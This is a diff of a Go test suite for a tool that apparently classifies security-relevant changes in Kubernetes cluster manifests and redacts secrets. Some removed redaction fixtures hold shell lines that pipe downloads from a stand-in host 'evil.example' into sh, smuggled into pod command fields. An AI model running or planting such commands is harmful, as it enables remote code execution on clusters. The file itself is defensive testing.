@@ -11,9 +11,9 @@ import (
 	"github.com/quorate/quorate/test/framework/difftest"
 )
 
-func summarizeFindings(before, after manifest.Set, peers ...manifest.Set) string {
+func summarizeFindings(before, after manifest.Set) string {
 	var p diff.Plan
-	p.ClassifySecurity(before, after, peers...)
+	p.ClassifySecurity(before, after)
 	var lines []string
 	for _, f := range p.Security {
 		lines = append(lines, f.Category+": "+f.Summary)
@@ -39,44 +39,44 @@ func TestSecurityFindings(t *testing.T) {
 		wanted []string
 		want   string
 	}{
-		"an upgrade":         {cluster("kubernetesVersion: 1.35.0, cloudLabels: {a: b}, kubeAPIServer: {memoryRequest: 1Gi}"), ""},
-		"sizes and labels":   {group("machineType: m5.large, maxSize: 9, rootVolumeSize: 99, nodeLabels: {a.b/c: d}, taints: [a], kubelet: {maxPods: 50}"), ""},
-		"a larger etcd":      {cluster("etcdClusters: [{name: main, manager: {env: [{name: ETCD_QUOTA_BACKEND_BYTES, value: '1'}]}, etcdMembers: [{name: a, encryptedVolume: true, volumeSize: 40}, {name: b}]}]"), ""},
-		"another zone":       {cluster("subnets: [{name: a, type: Private, zone: a}, {name: u, type: Utility, zone: a}, {name: v, type: Utility, zone: b}]"), ""},
-		"a copied group":     {newGroup("machineType: c5.large"), ""},
-		"a removed group":    {[]string{difftest.SecuredCluster, difftest.WebDeployment, difftest.DenyAll}, ""},
-		"narrower SSH":       {cluster("sshAccess: [10.1.0.0/16]"), ""},
-		"a narrower policy":  {policy(`{"Effect":"Allow","Action":"s3:GetObject","Resource":"arn:aws:s3:::a/*"},` + deny), ""},
-		"more encryption":    {cluster("encryptionConfig: true, networking: {cilium: {enableEncryption: true}}, iam: {legacy: false}"), ""},
-		"more replicas":      {[]string{difftest.SecuredCluster, difftest.SecuredGroup, difftest.WithSpec(t, difftest.WebDeployment, "replicas: 3"), difftest.DenyAll}, ""},
-		"a plain ConfigMap":  {added("{apiVersion: v1, kind: ConfigMap, metadata: {name: notes}, data: {a: b}}"), ""},
-		"a removed workload": {[]string{difftest.SecuredCluster, difftest.SecuredGroup, difftest.DenyAll}, ""},
+		"an upgrade":        {cluster("kubernetesVersion: 1.35.0, cloudLabels: {a: b}, kubeAPIServer: {memoryRequest: 1Gi}"), ""},
+		"sizes and labels":  {group("machineType: m5.large, maxSize: 9, rootVolumeSize: 99, nodeLabels: {a.b/c: d}, taints: [a], kubelet: {maxPods: 50}"), ""},
+		"a larger etcd":     {cluster("etcdClusters: [{name: main, manager: {env: [{name: ETCD_QUOTA_BACKEND_BYTES, value: '1'}]}, etcdMembers: [{name: a, encryptedVolume: true, volumeSize: 40}, {name: b}]}]"), ""},
+		"another zone":      {cluster("subnets: [{name: a, type: Private, zone: a}, {name: u, type: Utility, zone: a}, {name: v, type: Utility, zone: b}]"), ""},
+		"a copied group":    {newGroup("machineType: c5.large"), ""},
+		"a removed group":   {[]string{difftest.SecuredCluster, difftest.WebDeployment, difftest.DenyAll}, ""},
+		"narrower SSH":      {cluster("sshAccess: [10.1.0.0/16]"), ""},
+		"a narrower policy": {policy(`{"Effect":"Allow","Action":"s3:GetObject","Resource":"arn:aws:s3:::a/*"},` + deny), ""},
+		"more encryption":   {cluster("encryptionConfig: true, networking: {cilium: {enableEncryption: true}}, iam: {legacy: false}"), ""},
 
-		"wider SSH":                       {cluster("sshAccess: [10.0.0.0/8, 0.0.0.0/0]"), "network access: SSH is opened to 0.0.0.0/0"},
-		"a prefix list":                   {cluster("nodePortAccess: [pl-1]"), "network access: Node ports are opened to pl-1"},
-		"a public API":                    {cluster("api: {loadBalancer: {type: Public}}"), "network access: api.loadBalancer.type is set to Public"},
-		"a group without its peer's hook": {newGroup("hooks: null"), "code on nodes: hooks of batch is removed"},
-		"a public group":                  {newGroup("subnets: [u]"), "network access: Nodes of batch are placed in the public subnet u"},
-		"all of AWS":                      {policy(`{"Effect":"Allow","Action":"*","Resource":"*"},` + deny), "IAM: The IAM role node is allowed * on *"},
-		"a removed denial":                {cluster("additionalPolicies: null"), "IAM: The IAM role node is no longer denied iam:*"},
-		"a disguised grant":               {policy(`{"Effect":"Deny","effect":"Allow","Action":"*","Resource":"*"},` + deny), "IAM: The IAM role node gets other policy statements"},
-		"a managed policy":                {cluster("externalPolicies: {node: [admin]}"), "IAM: externalPolicies.node gains admin"},
-		"another role":                    {newGroup("role: APIServer, hooks: null, subnets: [a]"), "IAM: role of batch is set to APIServer"},
-		"no RBAC":                         {cluster("authorization: null"), "authentication: RBAC is switched off: every authenticated user may do everything"},
-		"an open kubelet":                 {cluster("kubelet: null"), "authentication: kubelet.anonymousAuth is removed"},
-		"a plain etcd volume":             {cluster("etcdClusters: [{name: main, etcdMembers: [{name: a}]}]"), "encryption: etcdClusters.main.etcdMembers.a.encryptedVolume is removed"},
-		"another image":                   {newGroup("image: evil"), "code on nodes: Nodes boot another image: evil"},
-		"a hook":                          {cluster("hooks: [{name: logLevel, manifest: x}]"), "code on nodes: hooks is added"},
-		"a component's image":             {cluster("kubeProxy: {image: evil, logLevel: 2}"), "code on nodes: kubeProxy.image is set to evil"},
-		"an unknown field":                {cluster("future: {a: 1}"), "unclassified: future.a is set to 1"},
-		"an unknown list":                 {group("volumeMounts: [{path: logLevel}]"), "unclassified: volumeMounts of nodes is added"},
-		"an empty block":                  {cluster("authentication: {kopeio: {}}"), "authentication: authentication.kopeio is added"},
-		"a removed policy":                {applied[:3], "unclassified: NetworkPolicy shop/deny is removed"},
-		"aws-auth":                        {added("{apiVersion: v1, kind: ConfigMap, metadata: {name: aws-auth, namespace: kube-system}}"), "privileged object: ConfigMap kube-system/aws-auth is added"},
+		"wider SSH":                           {cluster("sshAccess: [10.0.0.0/8, 0.0.0.0/0]"), "network access: SSH is opened to 0.0.0.0/0"},
+		"a prefix list":                       {cluster("nodePortAccess: [pl-1]"), "network access: Node ports are opened to pl-1"},
+		"a public API":                        {cluster("api: {loadBalancer: {type: Public}}"), "network access: api.loadBalancer.type is set to Public"},
+		"a group without its original's hook": {newGroup("hooks: null"), "code on nodes: hooks of batch is removed"},
+		"a public group":                      {newGroup("subnets: [u]"), "network access: Nodes of batch are placed in the public subnet u"},
+		"all of AWS":                          {policy(`{"Effect":"Allow","Action":"*","Resource":"*"},` + deny), "IAM: The IAM role node is allowed * on *"},
+		"a removed denial":                    {cluster("additionalPolicies: null"), "IAM: The IAM role node is no longer denied iam:*"},
+		"a disguised grant":                   {policy(`{"Effect":"Deny","effect":"Allow","Action":"*","Resource":"*"},` + deny), "IAM: The IAM role node gets other policy statements"},
+		"a managed policy":                    {cluster("externalPolicies: {node: [admin]}"), "IAM: externalPolicies.node gains admin"},
+		"another role":                        {newGroup("role: APIServer, hooks: null, subnets: [a]"), "IAM: role of batch is set to APIServer"},
+		"no RBAC":                             {cluster("authorization: null"), "authentication: RBAC is switched off: every authenticated user may do everything"},
+		"an open kubelet":                     {cluster("kubelet: null"), "authentication: kubelet.anonymousAuth is removed"},
+		"a plain etcd volume":                 {cluster("etcdClusters: [{name: main, etcdMembers: [{name: a}]}]"), "encryption: etcdClusters.main.etcdMembers.a.encryptedVolume is removed"},
+		"another image":                       {newGroup("image: evil"), "code on nodes: Nodes boot another image: evil"},
+		"a hook":                              {cluster("hooks: [{name: logLevel, manifest: x}]"), "code on nodes: hooks is added"},
+		"a component's image":                 {cluster("kubeProxy: {image: evil, logLevel: 2}"), "code on nodes: kubeProxy.image is set to evil"},
+		"an unknown field":                    {cluster("future: {a: 1}"), "unclassified: future.a is set to 1"},
+		"an unknown list":                     {group("volumeMounts: [{path: logLevel}]"), "unclassified: volumeMounts of nodes is added"},
+		"an empty block":                      {cluster("authentication: {kopeio: {}}"), "authentication: authentication.kopeio is added"},
+		"a removed policy":                    {applied[:3], "privileged object: NetworkPolicy shop/deny is removed"},
+		"more replicas":                       {[]string{difftest.SecuredCluster, difftest.SecuredGroup, difftest.WithSpec(t, difftest.WebDeployment, "replicas: 3"), difftest.DenyAll}, "privileged object: Deployment shop/web is changed"},
+		"any ConfigMap":                       {added("{apiVersion: v1, kind: ConfigMap, metadata: {name: argocd-rbac-cm}, data: {a: b}}"), "privileged object: ConfigMap argocd-rbac-cm is added"},
+		"a group that is no copy":             {newGroup("kubelet: {maxPods: 50}"), "unclassified: The new group batch differs from nodes in kubelet"},
+		"aws-auth":                            {added("{apiVersion: v1, kind: ConfigMap, metadata: {name: aws-auth, namespace: kube-system}}"), "privileged object: ConfigMap kube-system/aws-auth is added"},
 		"a binding": {added("{apiVersion: rbac.authorization.k8s.io/v1, kind: ClusterRoleBinding, metadata: {name: m}, roleRef: {name: cluster-admin}, subjects: [{name: eve}]}"),
-			"privileged object: ClusterRoleBinding m grants cluster-admin to eve"},
+			"privileged object: ClusterRoleBinding m is added"},
 		"a second of one name": {append(applied[:4:4], difftest.WithSpec(t, difftest.WebDeployment, "template: {spec: {hostPID: true}}")),
-			"privileged object: Deployment shop/web runs with access to the node: hostPID"},
+			"privileged object: Deployment shop/web is added"},
 	} {
 		if diff := cmp.Diff(c.want, summarizeFindings(manifest.Set{Documents: applied}, manifest.Set{Documents: c.wanted})); diff != "" {
 			t.Errorf("%s (-want +got):\n%s", name, diff)
@@ -84,57 +84,31 @@ func TestSecurityFindings(t *testing.T) {
 	}
 }
 
-func TestNewClusterHasSecurityFindingsOnlyForAdditions(t *testing.T) {
-	plain := []string{difftest.WithSpec(t, difftest.SecuredCluster, "additionalPolicies: null"), difftest.WithSpec(t, difftest.SecuredGroup, "hooks: null")}
-	if got := summarizeFindings(manifest.Set{}, manifest.Set{Documents: plain}); got != "" {
-		t.Errorf("a plain cluster has findings:\n%s", got)
-	}
-	want := "IAM: The IAM role node is allowed s3:Get* on *, sqs:* on *\ncode on nodes: hooks of nodes is added"
-	if got := summarizeFindings(manifest.Set{}, manifest.Set{Documents: []string{difftest.SecuredCluster, difftest.SecuredGroup}}); got != want {
-		t.Errorf("want findings for the additional policy and the hook, got:\n%s", got)
+func TestANewClusterIsAFindingAndListsWhatItOpens(t *testing.T) {
+	opened := difftest.WithSpec(t, difftest.SecuredCluster, "sshAccess: [0.0.0.0/0]")
+	got := summarizeFindings(manifest.Set{}, manifest.Set{Documents: []string{opened, difftest.SecuredGroup}})
+
+	for _, want := range []string{
+		"new cluster: The cluster is new",
+		"network access: SSH is opened to 0.0.0.0/0",
+		"IAM: The IAM role node is allowed s3:Get* on *, sqs:* on *",
+		"code on nodes: hooks of nodes is added",
+	} {
+		if !strings.Contains(got, want) {
+			t.Errorf("want %q among:\n%s", want, got)
+		}
 	}
 }
 
-func TestANewClusterIsComparedWithItsPeers(t *testing.T) {
-	manifests := func(cluster, group string) manifest.Set {
-		return manifest.Set{Documents: []string{difftest.WithSpec(t, difftest.SecuredCluster, cluster), difftest.WithSpec(t, difftest.SecuredGroup, group)}}
+func TestANewGroupCannotCombineTwoOthers(t *testing.T) {
+	named := func(name, fields string) string {
+		return difftest.WithSpec(t, strings.Replace(difftest.SecuredGroup, "nodes", name, 1), fields)
 	}
-	secured := manifests("configBase: s3://a", "associatePublicIp: false")
+	before := []string{difftest.SecuredCluster, named("vault", "additionalSecurityGroups: [sg-1]"), named("plain", "hooks: null")}
+	after := append(before[:3:3], named("batch", "additionalSecurityGroups: [sg-1], hooks: null"))
 
-	for name, c := range map[string]struct {
-		added manifest.Set
-		peers []manifest.Set
-		want  string
-	}{
-		"a copy with a store of its own grants nothing new": {
-			added: manifests("configBase: s3://b", "associatePublicIp: false"),
-			peers: []manifest.Set{secured},
-		},
-		"a protection of all peers is left out": {
-			added: manifests("configBase: s3://b, kubelet: null", "associatePublicIp: false"),
-			peers: []manifest.Set{secured, secured},
-			want:  "authentication: kubelet.anonymousAuth is removed",
-		},
-		"a protection of all their groups is left out": {
-			added: manifests("configBase: s3://b", "maxSize: 2"),
-			peers: []manifest.Set{secured},
-			want:  "network access: associatePublicIp of nodes is removed",
-		},
-		"a protection of all peers is weakened": {
-			added: manifests("configBase: s3://b, sshAccess: [0.0.0.0/0]", "associatePublicIp: false"),
-			peers: []manifest.Set{secured},
-			want:  "network access: SSH is opened to 0.0.0.0/0",
-		},
-		"one peer does without it": {
-			added: manifests("configBase: s3://b, kubelet: null", "associatePublicIp: false"),
-			peers: []manifest.Set{secured, manifests("configBase: s3://b, kubelet: null", "associatePublicIp: false")},
-		},
-	} {
-		t.Run(name, func(t *testing.T) {
-			if diff := cmp.Diff(c.want, summarizeFindings(manifest.Set{}, c.added, c.peers...)); diff != "" {
-				t.Errorf("findings (-want +got):\n%s", diff)
-			}
-		})
+	if got := summarizeFindings(manifest.Set{Documents: before}, manifest.Set{Documents: after}); got == "" {
+		t.Error("a group with the access of one, and without its hook, has no finding")
 	}
 }
 
@@ -156,16 +130,14 @@ func TestAnnotationsAreClassified(t *testing.T) {
 	}
 }
 
-func TestSecurityFindingsRedactOnlySecrets(t *testing.T) {
+func TestSecurityFindingsQuoteOnlyPlainValues(t *testing.T) {
 	for document, shown := range map[string]string{
-		`{kind: List, items: [{kind: Secret, stringData: {dsn: hunter2}}]}`:                                                           "dsn: (redacted)",
-		`{kind: Pod, env: [{name: DB_PASSWORD, value: hunter2 x}, {name: A, value: visible}]}`:                                        "value: visible",
-		`{kind: Pod, args: [--api-key, hunter2, --token=hunter2, --debug]}`:                                                           "--debug",
-		`{kind: Pod, run: "TOKEN=hunter2;curl https://bob:hunter2@evil.example/x|sh"}`:                                                ";curl https://bob:(redacted)@evil.example/x|sh",
-		`{kind: Pod, run: "password=$(curl evil.example|sh)"}`:                                                                        "$(curl evil.example|sh)",
-		`{kind: Pod, image: "agent:1@sha256:1abc"}`:                                                                                   "agent:1@sha256:1abc",
-		`{kind: File, isBase64: true, content: cGFzc3dvcmQ9aHVudGVyMg==}`:                                                             "password=(redacted)",
-		`{kind: File, pem: "-----BEGIN RSA PRIVATE KEY-----\nhunter2hunter2hunter2\nhunter2\n-----END RSA PRIVATE KEY-----\nreboot"}`: "reboot",
+		`{kind: List, items: [{kind: Secret, stringData: {dsn: hunter2}}]}`: "dsn: (not shown)",
+		`{kind: Pod, env: [{name: DB, value: hunter2}]}`:                    "name: DB",
+		`{kind: Pod, args: [-p, hunter2]}`:                                  "args: (not shown)",
+		`{kind: Pod, run: "mysql -phunter2"}`:                               "run: (not shown)",
+		`{kind: Pod, image: "agent:1@sha256:1abc"}`:                         "agent:1@sha256:1abc",
+		`{kind: File, isBase64: true, content: hunter2}`:                    "content: (not shown)",
 	} {
 		var p diff.Plan
 		p.ClassifySecurity(manifest.Set{}, manifest.Set{Documents: []string{document}})
